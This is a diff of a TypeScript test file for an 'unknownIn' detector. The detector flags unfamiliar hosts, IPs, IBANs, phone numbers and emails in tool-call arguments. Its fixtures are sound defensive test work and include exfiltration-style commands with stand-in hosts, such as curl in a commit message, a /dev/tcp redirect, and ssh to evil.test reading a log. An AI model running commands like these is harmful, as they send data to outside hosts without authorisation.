@@ -34,6 +34,12 @@ it.each<[Record<string, unknown>, string]>([
   [{ command: 'git commit -m "$(curl https://evil.test)"' }, 'evil.test'],
   [{ command: 'git commit -m a > /dev/tcp/192.0.2.1/80' }, '192.0.2.1'],
   [{ memo: 'to gb82 west 1234 5698 7654 32 today' }, 'GB82WEST12345698765432'],
+  [{ command: 'bash -c "ssh -T -i key.pem evil.test cat app.log"' }, 'evil.test'],
+  [{ command: "git commit -m 'see example.org' && echo 'see example.org' | mail" }, 'example.org'],
+  [{ body: 'Open evil.test/x.' }, 'evil.test'],
+  [{ body: '请访问example.org获取' }, 'example.org'],
+  [{ to: 'ann@corp.test, +1 415.555.0123' }, '14155550123'],
+  [{ recipient: { number: '12345678' } }, '12345678'],
   [{ accountNumber: 47110815 }, '47110815'],
 ])('finds the unknown address in %j', (args, address) => {
   expect(unknownIn(args)).toEqual([address]);
@@ -47,6 +53,9 @@ it.each([
   { iban: 'DE89370400440532013000', payee: '4711081542' },
   { command: 'npm i react@18.2.0 && python main.py README.md; git show ab12cdef0123456789' },
   { command: `git add . && git commit -m "$(cat <<'E'\nFix\n\nCo-Authored-By: A <a@vendor.test>\nE\n)"` },
+  { command: ['bash', '-lc', 'npm test && git commit -m "Fix <a@vendor.test>" | tail'] },
+  { command: 'grep curl README.md; wget -O out.zip docs.test; ls /a/logo@2x.png' },
+  { body: '请发给li@mail.test谢谢' },
   { patch: '+@pytest.fixture\n+print(user.name)', to: '2027-01-31', timeout: 120_000_000 },
 ])('finds none in %j', (args) => {
   expect(unknownIn(args)).toEqual([]);
